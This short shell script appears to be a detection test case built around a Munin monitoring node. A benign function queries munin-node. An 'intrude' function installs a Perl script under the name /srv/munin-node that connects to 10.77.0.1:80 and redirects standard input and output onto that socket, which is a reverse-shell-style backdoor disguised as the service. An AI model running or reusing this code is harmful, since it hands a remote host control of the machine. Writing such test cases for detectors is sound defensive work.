# A Munin server polls this node. The node answers from a fork whose input and output are the connection.
tolerated=Warning

work() {
  systemctl start munin-node
  eventually nc -z localhost 4949
  printf 'fetch load\nquit\n' | nc localhost 4949 | grep load.value
}

# A script takes the name of the node.
reported=('Standard streams redirected to a network connection')
intrude() {
  install /dev/stdin /srv/munin-node <<'END'
#!/usr/bin/perl
use IO::Socket;
my $connection = IO::Socket::INET->new('10.77.0.1:80');
open STDIN, '<&', $connection;
open STDOUT, '>&', $connection;
END
  /srv/munin-node
}
